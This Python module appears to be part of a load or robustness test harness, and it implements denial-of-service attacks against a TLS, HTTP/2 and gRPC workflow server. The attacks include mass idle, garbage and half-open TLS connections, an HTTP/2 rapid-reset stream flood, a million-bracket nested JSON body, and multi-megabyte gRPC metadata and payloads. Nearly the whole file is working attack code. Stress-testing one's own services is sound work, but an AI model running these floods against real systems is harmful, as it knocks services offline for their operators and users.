"""The attacks. `python -m flood.attacks NAME ADDRESS AUTHORITY TOKEN` makes one, in a process that yields to all others."""

import asyncio
import collections
import concurrent.futures
import contextlib
import os
import resource
import socket
import ssl
import struct
import sys

CONNECTIONS = 20_000
RESETS = 100_000
LARGE_CALLS = 200
# So many connections are made at once.
AT_ONCE = 16
PATIENCE_SECONDS = 20
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
HEADERS, RST_STREAM, SETTINGS = 1, 3, 4
END_HEADERS, CANCEL = 4, 8


class Target:
    def __init__(self, address, authority, token):
        self.address, self.authority, self.token = address, authority, token
        self.tls = ssl.create_default_context(cafile=authority)

    async def connect(self, tls=None):
        host, port = self.address.split(":")
        return await asyncio.wait_for(asyncio.open_connection(host, port, ssl=tls), PATIENCE_SECONDS)

    async def many(self, says, tls=None):
        """Keeps as many of the connections open as this process may. Those of asyncio would take gigabytes."""
        kept = collections.deque(maxlen=resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 10 * AT_ONCE)
        host, port = self.address.split(":")

        def one(_):
            with contextlib.suppress(OSError):
                connection = socket.create_connection((host, port), PATIENCE_SECONDS)
                connection = tls.wrap_socket(connection, server_hostname=host) if tls else connection
                connection.sendall(says)
                kept.append(connection)
                return True

        with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
            made = list(threads.map(one, range(CONNECTIONS))).count(True)
        if made < CONNECTIONS // 2:
            sys.exit(f"only {made} connections were made")

    async def calls(self, count, metadata=(), **fields):
        from harness import wire
        from harness.wire import grpc

        credentials = grpc.ssl_channel_credentials(open(self.authority, "rb").read())
        path, request, _ = wire.METHODS.by_name["StartWorkflowExecution"]
        fields |= {"namespace": "default", "workflow_type": {"name": "T"}, "task_queue": {"name": "large"}}
        metadata = (("authorization", f"Bearer {self.token}"), *metadata)
        async with grpc.aio.secure_channel(self.address, credentials) as channel:
            messages = (request(workflow_id=os.urandom(8).hex(), **fields).SerializeToString() for _ in range(count))
            calls = [channel.unary_unary(path)(it, metadata=metadata, timeout=100) for it in messages]
            await asyncio.gather(*calls, return_exceptions=True)


def frame(kind, flags, stream, payload):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def client_hello(target):
    said = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        target.tls.wrap_bio(ssl.MemoryBIO(), said, server_hostname="localhost").do_handshake()
    return said.read()


async def silent(target):
    await target.many(b"")


async def garbage(target):
    await target.many(b"\x16" + os.urandom(500))


async def half_open(target):
    """Each costs the node a key exchange and a signature, and the attacker nothing."""
    await target.many(client_hello(target))


async def slow(target):
    await target.many(PREFACE[:10], target.tls)


async def resets(target):
    # POST, https and the path / from HPACK's static table.
    begun = [frame(HEADERS, END_HEADERS, it, b"\x83\x87\x84") for it in range(1, 2_000, 2)]
    ended = [frame(RST_STREAM, 0, it, struct.pack(">I", CANCEL)) for it in range(1, 2_000, 2)]
    said = PREFACE + frame(SETTINGS, 0, 0, b"") + b"".join(map(bytes.__add__, begun, ended))
    for _ in range(RESETS // len(begun)):
        with contextlib.suppress(OSError, asyncio.TimeoutError):
            reader, writer = await target.connect(target.tls)
            writer.write(said)
            await asyncio.wait_for(reader.read(), 0.1)


async def deep_json(target):
    body = b'{"input":' + b"[" * 1_000_000
    head = f"POST /api/v1/namespaces/default/workflows/w HTTP/1.1\r\nhost: localhost\r\ncontent-length: {len(body)}\r\n"
    for _ in range(LARGE_CALLS):
        reader, writer = await target.connect(target.tls)
        writer.write(f"{head}authorization: Bearer {target.token}\r\n\r\n".encode() + body)
        await reader.readline()
        writer.close()


async def large_metadata(target):
    await target.calls(LARGE_CALLS, [("baggage", "x" * 2_000_000)])


async def large_calls(target):
    await target.calls(LARGE_CALLS, input={"payloads": [{"data": os.urandom(2_000_000)}]})


if __name__ == "__main__":
    os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
    resource.setrlimit(resource.RLIMIT_NOFILE, [resource.getrlimit(resource.RLIMIT_NOFILE)[1]] * 2)
    asyncio.run(globals()[sys.argv[1]](Target(*sys.argv[2:])))
